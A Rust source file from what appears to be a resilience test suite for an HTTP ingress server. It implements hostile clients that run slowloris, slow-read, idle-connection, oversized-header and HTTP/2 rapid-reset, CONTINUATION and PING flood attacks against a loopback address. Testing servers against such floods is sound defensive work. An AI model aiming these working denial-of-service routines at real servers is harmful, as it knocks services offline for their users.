//! Hostile clients. They run in a separate process, so that their CPU time is not counted for the
//! ingress or for the normal clients.

use std::net::{IpAddr, Ipv4Addr, SocketAddr};
use std::sync::Arc;
use std::sync::atomic::{AtomicUsize, Ordering};
use std::time::Duration;

use anyhow::{Context as _, Result, bail};
use tokio::io::{AsyncReadExt as _, AsyncWriteExt as _};
use tokio::net::{TcpSocket, TcpStream};
use tokio::task::JoinSet;
use tokio::time::MissedTickBehavior;

/// A kind of attack.
#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub enum Attack {
    /// Sends a request head one byte at a time (slowloris).
    SlowHeads,
    /// Sends a request body one byte at a time.
    SlowBodies,
    /// Requests large responses and never reads them.
    SlowReading,
    /// Opens HTTP/2 streams with a flow-control window of zero.
    ClosedWindows,
    /// Sends one request per connection and leaves the connection open.
    Idle,
    /// Sends an endless request head.
    HugeHeads,
    /// Opens HTTP/2 streams and resets them immediately.
    RapidResets,
    /// Sends an endless series of empty HTTP/2 CONTINUATION frames.
    Continuations,
    /// Floods the connection with HTTP/2 PING frames.
    Pings,
}

/// The loopback source address of attacks. It distinguishes their connections from normal ones.
pub const SOURCE: Ipv4Addr = Ipv4Addr::new(127, 0, 0, 66);

/// The size of the page that slow readers request.
pub const LARGE_PAGE: usize = 256 << 10;
pub const LARGE_PAGE_PATH: &str = "/large";

/// The delay before an attacker reconnects.
const RECONNECT_DELAY: Duration = Duration::from_millis(20);

impl Attack {
    pub const ALL: [Self; 9] = [
        Self::SlowHeads,
        Self::SlowBodies,
        Self::SlowReading,
        Self::ClosedWindows,
        Self::Idle,
        Self::HugeHeads,
        Self::RapidResets,
        Self::Continuations,
        Self::Pings,
    ];

    pub fn name(self) -> &'static str {
        match self {
            Self::SlowHeads => "slow-heads",
            Self::SlowBodies => "slow-bodies",
            Self::SlowReading => "slow-reading",
            Self::ClosedWindows => "closed-windows",
            Self::Idle => "idle",
            Self::HugeHeads => "huge-heads",
            Self::RapidResets => "rapid-resets",
            Self::Continuations => "continuations",
            Self::Pings => "pings",
        }
    }

    /// Returns the attack with this name.
    pub fn from_name(name: &str) -> Result<Self> {
        let found = Self::ALL.into_iter().find(|attack| attack.name() == name);
        found.with_context(|| format!("unknown attack {name:?}"))
    }

    /// Returns the number of connections that the attack opens.
    pub fn connections(self) -> usize {
        match self {
            Self::Idle => 10_000,
            Self::SlowHeads => 1_000,
            Self::SlowBodies | Self::SlowReading => 200,
            // Each connection has 100 streams.
            Self::ClosedWindows => 20,
            // Each connection sends as fast as the ingress reads.
            Self::HugeHeads | Self::RapidResets | Self::Continuations | Self::Pings => 8,
        }
    }

    /// Returns the interval between new connections. Without it, a small machine would measure the
    /// CPU cost of connecting instead of the effect of the attack.
    fn connect_interval(self) -> Duration {
        match self {
            Self::ClosedWindows => Duration::from_millis(50),
            Self::Idle => Duration::from_micros(500),
            _ => Duration::from_millis(2),
        }
    }

    /// Returns the nice value of the attacking process. Floods get only spare CPU time. The other
    /// attacks use little CPU, and the test waits until all their connections are open.
    pub fn nice(self) -> i32 {
        match self {
            Self::HugeHeads | Self::RapidResets | Self::Continuations | Self::Pings => 19,
            _ => 0,
        }
    }

    /// Runs the attack until the future is dropped. `established` counts the attackers that have
    /// connected at least once.
    pub async fn run(self, address: SocketAddr, host: &str, established: Arc<AtomicUsize>) {
        let mut attackers = JoinSet::new();
        let mut steps = tokio::time::interval(self.connect_interval());
        for _ in 0..self.connections() {
            steps.tick().await;
            let (host, established) = (host.to_owned(), Arc::clone(&established));
            attackers.spawn(async move {
                let mut ticks = tokio::time::interval(RECONNECT_DELAY);
                ticks.set_missed_tick_behavior(MissedTickBehavior::Delay);
                let mut first = Some(established);
                loop {
                    ticks.tick().await;
                    let Ok(stream) = self.connect(address, &host).await else {
                        continue;
                    };
                    if let Some(established) = first.take() {
                        established.fetch_add(1, Ordering::Relaxed);
                    }
                    drop(self.continue_attack(stream, &host).await);
                }
            });
        }
        while attackers.join_next().await.is_some() {}
    }

    /// Connects and sends the first bytes.
    async fn connect(self, address: SocketAddr, host: &str) -> Result<TcpStream> {
        let socket = TcpSocket::new_v4()?;
        socket.bind((IpAddr::V4(SOURCE), 0).into())?;
        if matches!(self, Self::SlowReading | Self::ClosedWindows) {
            socket.set_recv_buffer_size(4 << 10)?;
        }
        let mut stream = socket.connect(address).await?;
        let first = match self {
            Self::SlowHeads => b"GET / HTTP/1.1\r\nX-Slow: ".to_vec(),
            Self::SlowBodies => {
                format!("POST / HTTP/1.1\r\nHost: {host}\r\nContent-Length: 1000\r\n\r\n")
                    .into_bytes()
            }
            Self::SlowReading => {
                format!("GET {LARGE_PAGE_PATH} HTTP/1.1\r\nHost: {host}\r\n\r\n").into_bytes()
            }
            // The ingress responds itself and keeps the connection open.
            Self::Idle => b"GET / HTTP/1.1\r\nHost: unknown\r\n\r\n".to_vec(),
            Self::HugeHeads => b"GET / HTTP/1.1\r\n".to_vec(),
            Self::ClosedWindows => {
                // SETTINGS_INITIAL_WINDOW_SIZE of 0.
                let zero_window = frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0, 0]);
                [PREFACE, &zero_window].concat()
            }
            Self::RapidResets | Self::Continuations | Self::Pings => {
                [PREFACE, &frame(SETTINGS, 0, 0, &[])].concat()
            }
        };
        stream.write_all(&first).await?;
        if self == Self::Idle {
            stream.readable().await?;
        }
        Ok(stream)
    }

    /// Continues the attack until the connection ends.
    async fn continue_attack(self, mut stream: TcpStream, host: &str) -> Result<()> {
        match self {
            Self::SlowHeads | Self::SlowBodies => send_slowly(&mut stream).await,
            Self::SlowReading => std::future::pending().await,
            Self::ClosedWindows => {
                let head = head(host, LARGE_PAGE_PATH);
                let streams = (0..100)
                    .map(|index| frame(HEADERS, END_STREAM | END_HEADERS, 2 * index + 1, &head));
                stream
                    .write_all(&streams.collect::<Vec<_>>().concat())
                    .await?;
                // Acknowledging pings keeps the connection alive.
                acknowledge_pings(&mut stream).await
            }
            Self::Idle => {
                stream.read_to_end(&mut Vec::new()).await?;
                Ok(())
            }
            Self::HugeHeads => {
                let line = format!("X-More: {}\r\n", "y".repeat(4_000));
                loop {
                    stream.write_all(line.as_bytes()).await?;
                }
            }
            Self::RapidResets | Self::Continuations | Self::Pings => {
                self.flood(&mut stream, host).await
            }
        }
    }

    async fn flood(self, stream: &mut TcpStream, host: &str) -> Result<()> {
        let head = head(host, "/");
        for index in 0_u32.. {
            let id = 2 * index + 1;
            let frames = match self {
                Self::RapidResets => [
                    frame(HEADERS, END_STREAM | END_HEADERS, id, &head),
                    frame(RST_STREAM, 0, id, &CANCEL),
                ]
                .concat(),
                Self::Continuations if index == 0 => frame(HEADERS, END_STREAM, 1, &head),
                Self::Continuations => frame(CONTINUATION, 0, 1, &[]),
                _ => frame(PING, 0, 0, &[7; 8]),
            };
            stream.write_all(&frames).await?;
        }
        Ok(())
    }
}

/// Returns the number of attack connections to `port` that the server still has open, from
/// `/proc/net/tcp` (proc(5)).
pub fn connections_at(port: u16) -> Result<usize> {
    let table = std::fs::read_to_string("/proc/net/tcp").context("reading /proc/net/tcp")?;
    let local = format!(":{port:04X}");
    // The file lists addresses in native byte order.
    let source = format!("{:08X}:", u32::from_ne_bytes(SOURCE.octets()));
    let is_attack = |line: &&str| {
        let fields: Vec<_> = line.split_whitespace().collect();
        let [
            _,
            local_address,
            remote_address,
            _,
            _,
            _,
            _,
            _,
            _,
            inode,
            ..,
        ] = fields.as_slice()
        else {
            return false;
        };
        local_address.ends_with(&local) && remote_address.starts_with(&source) && *inode != "0"
    };
    Ok(table.lines().filter(is_attack).count())
}

const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";

// HTTP/2 frame types (RFC 9113, 6).
const HEADERS: u8 = 1;
const RST_STREAM: u8 = 3;
const SETTINGS: u8 = 4;
const PING: u8 = 6;
const GOAWAY: u8 = 7;
const CONTINUATION: u8 = 9;

// HTTP/2 frame flags.
const ACK: u8 = 1;
const END_STREAM: u8 = 1;
const END_HEADERS: u8 = 4;

/// The HTTP/2 error code for a stream that is no longer needed.
const CANCEL: [u8; 4] = [0, 0, 0, 8];

/// Sends one byte per second until the connection is closed.
async fn send_slowly(stream: &mut TcpStream) -> Result<()> {
    let mut ticks = tokio::time::interval(Duration::from_secs(1));
    loop {
        ticks.tick().await;
        stream.write_all(b"y").await?;
    }
}

/// Reads frames and acknowledges only pings and settings.
async fn acknowledge_pings(stream: &mut TcpStream) -> Result<()> {
    loop {
        let mut header = [0; 9];
        stream.read_exact(&mut header).await?;
        let length = u32::from_be_bytes([0, header[0], header[1], header[2]]);
        let mut payload = vec![0; length as usize];
        stream.read_exact(&mut payload).await?;
        match (header[3], header[4]) {
            (PING, 0) => stream.write_all(&frame(PING, ACK, 0, &payload)).await?,
            (SETTINGS, 0) => stream.write_all(&frame(SETTINGS, ACK, 0, &[])).await?,
            (GOAWAY, _) => bail!("received GOAWAY"),
            _ => {}
        }
    }
}

/// Encodes an HTTP/2 frame (RFC 9113, 4.1). The payload must be shorter than 256 bytes.
fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let mut frame = vec![0, 0, u8::try_from(payload.len()).unwrap_or(0), kind, flags];
    frame.extend(stream.to_be_bytes());
    frame.extend(payload);
    frame
}

/// Encodes request headers in HPACK without the dynamic table or compression (RFC 7541, 6.2.2 and
/// appendix A).
fn head(host: &str, path: &str) -> Vec<u8> {
    // Indexed fields for `:method GET` and `:scheme http`, then literals with indexed names for
    // `:path` and `:authority`.
    let mut head = vec![0x82, 0x86];
    for (index, value) in [(4, path), (1, host)] {
        head.extend([index, u8::try_from(value.len()).unwrap_or(0)]);
        head.extend(value.as_bytes());
    }
    head
}
